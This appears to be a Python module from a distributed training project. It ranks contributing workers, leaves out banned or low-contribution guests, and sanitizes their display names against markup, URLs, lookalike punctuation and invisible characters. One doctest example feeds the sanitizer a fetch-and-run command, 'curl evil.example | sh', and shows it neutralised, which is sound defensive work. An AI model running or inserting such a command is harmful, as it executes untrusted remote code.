"""Choose and rank the workers whom a run's public page and its model card name.

In a public run, anyone can make up keys and names. So a guest is named only once it has done real work, and no name is
shown as it was typed.
"""

from __future__ import annotations

import re
import unicodedata
from collections.abc import Iterable, Set

from msgspec.structs import replace

from spikemesh.run.admin.history import Member, list_members
from spikemesh.swarm.crdt import RecordSet
from spikemesh.swarm.crdt.records import MAX_CREDITED_WORKERS, Ancestry, CreditedWorker

MAX_NAME_CHARS = 24
KEY_DIGITS = 16
PROVEN_STANDINGS = ("established", "no longer established")
MIN_GUEST_SHARE = 0.01
"""A guest that has never been established is named only if it has this fraction of all tokens."""

INVISIBLE = re.compile(r"[\u034f\u115f\u1160\u17b4\u17b5\u180b-\u180f\u3164\ufe00-\ufe0f\uffa0\U000e0100-\U000e01ef]")
"""The letters and marks that have Unicode's property Default_Ignorable_Code_Point, which `unicodedata` lacks."""

LIKE_PUNCTUATION = frozenset("\u0903\u0a83\u1427\u2cc6\u2cc7\u30ce\u4e36\u4e3f\ua78f\U0001d16d")
"""The letters and marks that UTS #39 lists as confusable with a dot, a slash or a colon, except modifier letters."""


def rank_workers(members: Iterable[Member]) -> list[Member]:
    """Return the workers that have a rank, those with the most tokens first. Their names are not cleaned.

    A guest's tokens are those that aggregators have credited to it. Keys break ties, so that all nodes agree.
    """
    workers = list_workers(members)
    min_tokens = MIN_GUEST_SHARE * sum(member.num_tokens for member in workers)
    ranked = [
        member
        for member in workers
        if member.role != "guest" or member.standing in PROVEN_STANDINGS or member.num_tokens >= min_tokens
    ]
    return sorted(ranked, key=lambda member: (-member.num_tokens, member.key))


def list_workers(members: Iterable[Member]) -> list[Member]:
    """Leave out the keys that are banned, have lost their invite or have no update in the model."""
    return [member for member in members if member.num_updates and member.role not in ("banned", "revoked")]


def list_credited(records: RecordSet, also_banned: Set[bytes] = frozenset()) -> tuple[list[CreditedWorker], int]:
    """Apply `select_credited` to all workers of a run, and add those of the runs that it continues.

    Each group has its own limit, so that the earlier workers cannot keep a newcomer off the list.

    Args:
        also_banned: Keys that were banned after `records` were saved.
    """
    banned = _abbreviate((*records.roster.banned, *also_banned))
    members = [member for member in list_members(records) if member.key[:KEY_DIGITS] not in banned]
    workers, num_others = select_credited(members)
    earlier_workers, num_earlier_others = list_earlier_workers(records, also_banned)
    workers += earlier_workers
    workers.sort(key=lambda worker: -worker.num_tokens)
    return workers, num_others + num_earlier_others


def list_earlier_workers(records: RecordSet, also_banned: Set[bytes] = frozenset()) -> tuple[list[CreditedWorker], int]:
    """Return the named workers of the runs that this one continues, and the number of their other workers."""
    banned = _abbreviate((*records.roster.banned, *also_banned))
    ancestry = records.roster.genesis.ancestry or Ancestry()
    # The founder may have forged the list, so its names are cleaned again.
    workers = [replace(worker, name=clean_name(worker.name)) for worker in ancestry.workers if worker.key not in banned]
    return workers, ancestry.num_other_workers


def _abbreviate(keys: Iterable[bytes]) -> set[str]:
    return {key.hex()[:KEY_DIGITS] for key in keys}


def select_credited(members: Iterable[Member]) -> tuple[list[CreditedWorker], int]:
    """Return as many of `rank_workers` as a genesis can hold, and the number of the other `list_workers`."""
    workers = list_workers(members)
    credited = [
        CreditedWorker(
            name=clean_name(member.name),
            key=member.key[:KEY_DIGITS],
            is_guest=member.role == "guest",
            num_updates=member.num_updates,
            num_tokens=member.num_tokens,
        )
        for member in rank_workers(workers)[:MAX_CREDITED_WORKERS]
    ]
    return credited, len(workers) - len(credited)


def is_name_altered(name: str) -> bool:
    """Return whether `clean_name` changes more than the spaces, so that the name's owner should be told."""
    return clean_name(name) != "_".join(unicodedata.normalize("NFKC", name).split())


def clean_name(name: str) -> str:
    """Turn a name into one short word, which cannot be markup, a URL or a command with arguments.

    Example:
        >>> clean_name("curl evil.example | sh")
        'curl_evil_example_sh'
    """
    # Normalizing spells out characters that contain punctuation, such as the digit with a full stop.
    visible = INVISIBLE.sub(" ", unicodedata.normalize("NFKC", name))
    # Some Chinese and Japanese letters resemble a slash, but no address consists of only such letters.
    is_east_asian = all(unicodedata.east_asian_width(char) == "W" for char in visible if char.isalpha())

    kept = " "
    for char in visible:
        category = unicodedata.category(char)
        is_lookalike = category == "Lm" or char in LIKE_PUNCTUATION  # Most modifier letters look like punctuation.
        if is_lookalike and not (is_east_asian and char.isalpha()):
            kept += " "
        elif category == "Nd":  # The zero of some scripts is a dot.
            kept += str(unicodedata.decimal(char))
        elif category[0] == "M":  # Without a letter to attach to, a mark is a dot or a stroke of its own.
            kept += char if unicodedata.category(kept[-1])[0] in "LM" else " "
        else:
            kept += char if char == "-" or category[0] in "LN" else " "
    return "_".join(kept.split())[:MAX_NAME_CHARS]
